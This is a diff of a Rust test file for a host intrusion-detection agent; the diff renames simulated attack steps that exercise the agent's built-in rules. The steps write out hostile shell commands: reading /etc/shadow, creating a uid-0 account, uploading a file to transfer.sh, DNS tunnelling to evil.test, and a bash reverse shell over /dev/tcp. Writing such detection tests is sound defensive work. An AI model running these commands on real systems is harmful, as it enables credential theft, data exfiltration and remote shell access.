@@ -1,19 +1,19 @@
-//! One attack on the host for each default rule.
+//! Simulated host attacks that trigger the built-in rules.
 
 use super::SENSITIVE_READ;
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
-/// Each step removes what it creates. Steps that need a protected system directory run in a private
-/// mount or network namespace.
+/// Steps undo their system changes but may leave temporary files for later steps. Steps that need a
+/// protected system directory run in a private mount or network namespace.
 pub(super) const STEPS: &[AttackStep] = &[
     step("shadow", SENSITIVE_READ, "cat /etc/shadow > /dev/null"),
     step(
-        "false-name",
+        "spoofed-name",
         SENSITIVE_READ,
         "ln -s /usr/bin/cat $T/passwd; $T/passwd /etc/shadow > /dev/null; rm $T/passwd",
     ),
     step(
-        "script-of-false-name",
+        "spoofed-script-name",
         SENSITIVE_READ,
         "printf '#!/bin/sh\\nread -r line < /etc/shadow\\n' > $T/login; chmod 755 $T/login; $T/login; rm $T/login",
     ),
@@ -102,12 +102,12 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "shared-memory",
         "Program run from shared memory",
-        "cp /bin/true /dev/shm/tiercel-own; /dev/shm/tiercel-own; rm -f /dev/shm/tiercel-own",
+        "cp /bin/true /dev/shm/tiercel-attack; /dev/shm/tiercel-attack; rm -f /dev/shm/tiercel-attack",
     ),
     step(
-        "scratch",
+        "temp-directory",
         "Program run from a temporary directory by a service account",
-        "cp /bin/true /tmp/tiercel-own-$$; setpriv --reuid nobody --clear-groups /tmp/tiercel-own-$$; rm -f /tmp/tiercel-own-$$",
+        "cp /bin/true /tmp/tiercel-attack-$$; setpriv --reuid nobody --clear-groups /tmp/tiercel-attack-$$; rm -f /tmp/tiercel-attack-$$",
     ),
     step(
         "miner",
@@ -127,7 +127,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "cron",
         "Scheduled job changed",
-        "F=/etc/cron.d/tiercel-own-test; echo '# nothing' | tee $F > /dev/null; rm -f $F",
+        "F=/etc/cron.d/tiercel-attack; echo '# nothing' | tee $F > /dev/null; rm -f $F",
     ),
     step(
         "unit",
@@ -147,12 +147,12 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "binary-directory",
         "System binary added or changed",
-        "mkdir /usr/bin/tiercel-own-dir; rmdir /usr/bin/tiercel-own-dir",
+        "mkdir /usr/bin/tiercel-attack-dir; rmdir /usr/bin/tiercel-attack-dir",
     ),
     step(
         "binary-removed",
         "System binary removed or renamed",
-        "mkdir /usr/bin/tiercel-own-dir; rmdir /usr/bin/tiercel-own-dir",
+        "mkdir /usr/bin/tiercel-attack-dir; rmdir /usr/bin/tiercel-attack-dir",
     ),
     step(
         "pam",
@@ -167,7 +167,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "etc",
         "File written under /etc",
-        "touch /etc/tiercel-own-test.conf; rm -f /etc/tiercel-own-test.conf",
+        "touch /etc/tiercel-attack.conf; rm -f /etc/tiercel-attack.conf",
     ),
     step(
         "root",
@@ -272,7 +272,7 @@ pub(super) const STEPS: &[AttackStep] = &[
         "in_image 'mkdir -p /usr/lib/modules/0; cp /dev/null /usr/lib/modules/0/a.ko'",
     ),
     step(
-        "key-in-archive",
+        "key-read-with-od",
         "User keys or cloud credentials read by unexpected program",
         "mkdir -p k/.ssh; echo x > k/.ssh/id_rsa; od k/.ssh/id_rsa > /dev/null",
     ),
@@ -302,7 +302,7 @@ pub(super) const STEPS: &[AttackStep] = &[
         "in_image 'useradd --non-unique --uid 0 toor'",
     ),
     step(
-        "rights",
+        "privileges",
         "Account granted privileges or login access",
         "in_image 'usermod --shell /bin/bash www-data'",
     ),
@@ -315,7 +315,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "capabilities",
         "Capabilities set on a file",
-        "touch capable; way give_capability capable",
+        "touch capable; technique give_capability capable",
     ),
     step(
         "setuid-search",
@@ -330,7 +330,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "bpf",
         "BPF program loaded by unexpected program",
-        "way load_bpf",
+        "technique load_bpf",
     ),
     step("shell-copy", "Shell copied", "cp /bin/dash helper"),
     step(
@@ -357,20 +357,20 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "metadata",
         "Cloud metadata service contacted by unexpected program",
-        "way serve_at 169.254.169.254 80 'curl -s http://169.254.169.254/'",
+        "technique serve_at 169.254.169.254 80 'curl -s http://169.254.169.254/'",
     ),
     step(
         "pool",
         "Connection to a mining pool port",
-        "cp /bin/bash worker; way serve_at 203.0.113.9 14444 './worker -c \": < /dev/tcp/$HOST/$PORT\"'",
+        "cp /bin/bash worker; technique serve_at 203.0.113.9 14444 './worker -c \": < /dev/tcp/$HOST/$PORT\"'",
     ),
     step("pool-name", "Mining pool domain queried", "without_dns 'getent hosts pool.supportxmr.com'"),
     step("callback", "Scanner callback domain queried", "without_dns 'curl -s http://c59e3crp.oast.fun/'"),
     step("upload-service", "Anonymous upload or tunnel domain queried", "without_dns 'curl -s -T /etc/hostname https://transfer.sh/'"),
     step("name-with-data", "Encoded data in a DNS query", "without_dns 'getent hosts $(echo a harmless secret | basenc --base16).evil.test'"),
-    step("own-resolver", "Unexpected DNS server queried", "cp /bin/busybox nslookup; without_dns './nslookup -timeout=1 -retry=1 evil.test 127.0.0.66' > /dev/null 2>&1"),
+    step("custom-resolver", "Unexpected DNS server queried", "cp /bin/busybox nslookup; without_dns './nslookup -timeout=1 -retry=1 evil.test 127.0.0.66' > /dev/null 2>&1"),
     step("dns-tunnel", "DNS tunnel", "without_dns 'seq 300 | base32 -w 32 | while read part; do curl -s http://$part.evil.test/; done'"),
-    // The agent looks for new lists every two seconds.
+    // The agent polls for new indicator lists every two seconds.
     step(
         "listed-domain",
         "Threat indicator domain queried",
@@ -386,7 +386,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
 ];
 
-/// Connects the input and the output of a shell to a listener, in a private network with a
-/// documentation address on its loopback device.
+/// Connects a shell's stdin and stdout to a listener, in a private network namespace with a
+/// documentation address on its loopback interface.
 const REVERSE_SHELL: &str = "unshare -n bash -c 'ip addr add 203.0.113.9/32 dev lo; ip link set lo up\n\
     timeout 2 nc -l 203.0.113.9 31337 > /dev/null & sleep 0.4; bash -c \"exec 5<> /dev/tcp/203.0.113.9/31337; exec 0<&5 1>&5; echo x\"; wait'";
